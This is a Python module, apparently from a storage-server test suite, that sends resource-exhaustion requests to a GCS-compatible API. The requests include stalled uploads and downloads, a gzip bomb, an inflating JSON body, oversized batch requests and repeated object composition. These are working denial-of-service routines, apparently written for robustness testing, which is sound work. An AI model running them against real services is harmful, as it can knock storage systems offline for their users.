"""Sends the costly requests of GCS. `costly/webhdfs.py` shares the helpers, because both protocols take one token."""

import contextlib
import gzip
import json
import time
from concurrent.futures import ThreadPoolExecutor
from urllib.parse import urlsplit

from helpers import s3_checks
from probes import bucket_name

BUCKET, MIB = bucket_name("costly-gcs"), 1 << 20
OBJECTS = f"/storage/v1/b/{BUCKET}/o"
UPLOAD = f"/upload{OBJECTS}?uploadType="
JSON = {"content-type": "application/json"}


def with_login(target, headers):
    """Returns the headers with the user's token, and the address of the node."""
    return {"authorization": f"Bearer {target.user}:{target.password}"} | headers, f"{target.host}:{target.port}"


def begin(target, method, path, headers=None):
    return s3_checks.begin(method, path, *with_login(target, headers or {}))


def send(target, method, path, body=b"", headers=None):
    """Returns the response, or None if the server closes the connection."""
    headers, at = with_login(target, headers or {})
    with contextlib.suppress(ConnectionError):
        return s3_checks.send(method, path, headers, body, at)


def location(response):
    """Returns the path to which a response sends the client, or None."""
    if response and (url := response.getheader("location")):
        return f"{urlsplit(url).path}?{urlsplit(url).query}"


def in_parallel(count, action):
    with ThreadPoolExecutor(8) as pool:
        return list(pool.map(action, range(count)))


def stall(connections, content=b""):
    """Sends as much of `content` as each connection takes without waiting, and closes all a second later."""
    for connection in connections:
        connection.sock.setblocking(False)
        with contextlib.suppress(OSError):
            connection.sock.send(content)
    time.sleep(1)
    for connection in connections:
        connection.close()


def stalled_uploads(target):
    """Many clients announce 5 GB, and stop after one megabyte. Half of them have begun a resumable upload."""
    send(target, "POST", "/storage/v1/b?project=any", json.dumps({"name": BUCKET}).encode(), JSON)
    sessions = in_parallel(100, lambda number: location(send(target, "POST", f"{UPLOAD}resumable&name={number}")))
    length = {"content-length": 5 << 30}
    chunk = length | {"content-range": f"bytes 0-{(5 << 30) - 1}/*"}
    stall(
        [begin(target, "PUT", session, chunk) for session in sessions if session]
        + [begin(target, "POST", f"{UPLOAD}media&name={number}", length) for number in range(100)],
        bytes(MIB),
    )


def stalled_downloads(target):
    """Many clients ask for a large object, and read nothing."""
    send(target, "POST", f"{UPLOAD}media&name=large", bytes(16 * MIB))
    stall([begin(target, "GET", f"{OBJECTS}/large?alt=media") for _ in range(200)])


def growing_json(target):
    """Each two bytes of a document become a value in memory, or each byte becomes a thousand bytes."""
    values, bomb = b'{"a":[' + b"0," * 32_000 + b"0]}", gzip.compress(b" " * (60 * MIB))
    in_parallel(32, lambda _: send(target, "PATCH", f"{OBJECTS}/large", values, JSON))
    in_parallel(32, lambda _: send(target, "PATCH", f"{OBJECTS}/large", bomb, JSON | {"content-encoding": "gzip"}))


def full_batches(target):
    """Each request contains 100 listings, or far more than a batch may have."""
    part = f"--edge\r\nContent-Type: application/http\r\n\r\nGET {OBJECTS} HTTP/1.1\r\n\r\n\r\n".encode()
    mixed = {"content-type": "multipart/mixed; boundary=edge"}
    for count in [100, 10_000]:
        in_parallel(8, lambda _: send(target, "POST", "/batch/storage/v1", part * count + b"--edge--\r\n", mixed))


def repeated_composition(target):
    """Each request makes an object 32 times as long, and so multiplies the number of its parts."""
    send(target, "POST", f"{UPLOAD}media&name=composed", b"x")
    sources = json.dumps({"sourceObjects": [{"name": "composed"}] * 32}).encode()
    for _ in range(6):
        send(target, "POST", f"{OBJECTS}/composed/compose", sources, JSON)
    send(target, "DELETE", f"{OBJECTS}/composed")


ATTACKS = [stalled_uploads, stalled_downloads, growing_json, full_batches, repeated_composition]
